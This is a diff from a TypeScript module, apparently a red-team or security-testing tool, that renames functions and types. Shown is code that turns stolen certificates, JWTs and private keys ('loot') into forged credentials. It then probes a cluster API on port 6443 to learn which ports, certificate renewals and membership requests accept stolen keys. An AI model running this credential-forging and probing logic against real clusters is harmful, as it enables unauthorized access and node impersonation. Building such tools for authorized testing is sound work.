@@ -8,11 +8,11 @@ import {
   fingerprintOf,
   issueCertificate,
   keyProof,
-  publicKeyIn,
+  extractPublicKey,
   publicKeyOf,
 } from "#lib/pki/index.ts";
-import { membershipText, renewalText } from "#store/cluster/index.ts";
-import type { Finding } from "./loot.ts";
+import { membershipProofPayload, renewalProofPayload } from "#store/cluster/index.ts";
+import type { FoundSecret } from "./loot.ts";
 
 export interface Credential {
   /** Where its key was found. */
@@ -21,16 +21,16 @@ export interface Credential {
   readonly token?: string;
 }
 
-const distinct = (loot: readonly Finding[], type: Finding["type"]): readonly Finding[] => [
+const distinct = (loot: readonly FoundSecret[], type: FoundSecret["type"]): readonly FoundSecret[] => [
   ...new Map(loot.filter((each) => each.type === type).map((each) => [each.value, each])).values(),
 ];
 
 /** Returns the stolen tokens and key pairs, a certificate for each subject from each CA, and a token from each other key. */
 export async function forgeCredentials(
-  loot: readonly Finding[],
+  loot: readonly FoundSecret[],
   subjects: readonly Pick<CertificateRequest, "commonName" | "organizations">[],
 ): Promise<readonly Credential[]> {
-  const certificates = new Map(distinct(loot, "certificate").map(({ value }) => [publicKeyIn(value), value]));
+  const certificates = new Map(distinct(loot, "certificate").map(({ value }) => [extractPublicKey(value), value]));
   const tokens = distinct(loot, "jwt");
   const credentials: Credential[] = tokens.map(({ place, value }) => ({ source: place, token: value }));
   for (const { place: source, value: key } of distinct(loot, "privateKey")) {
@@ -103,7 +103,7 @@ async function isRaftPeer(host: string, { tls }: Credential): Promise<boolean> {
 }
 
 /** Returns `PORT: SOURCE` for each port that accepts a credential, sorted. */
-export async function tryPorts(
+export async function portsAcceptingCredentials(
   credentials: readonly Credential[],
   { server, worker }: { readonly server: string; readonly worker: string },
 ): Promise<readonly string[]> {
@@ -123,8 +123,8 @@ export async function tryPorts(
 }
 
 /** Returns `PATH of NODE` for each open path that accepts a stolen key's signature for one of the nodes. */
-export async function tryProofs(
-  loot: readonly Finding[],
+export async function pathsAcceptingStolenKeys(
+  loot: readonly FoundSecret[],
   server: string,
   nodes: readonly string[],
 ): Promise<readonly string[]> {
@@ -132,9 +132,9 @@ export async function tryProofs(
   const post = (path: string, body: object) => send(`https://${server}:6443/kubun/v1/${path}`, {}, body);
   for (const { value: key } of distinct(loot, "privateKey")) {
     for (const name of nodes) {
-      const renewal = await post("certificates", { name, proof: keyProof.create(key, renewalText(name)) });
+      const renewal = await post("certificates", { name, proof: keyProof.create(key, renewalProofPayload(name)) });
       if (renewal.status !== 401) opened.add(`certificates of ${name}`);
-      const proofs = [keyProof.create(key, membershipText(name))];
+      const proofs = [keyProof.create(key, membershipProofPayload(name))];
       const membership = await post("membership", { name, role: "worker", memberId: 0, proofs });
       if (!(await membership.text()).includes('"unknown"')) opened.add(`membership of ${name}`);
     }
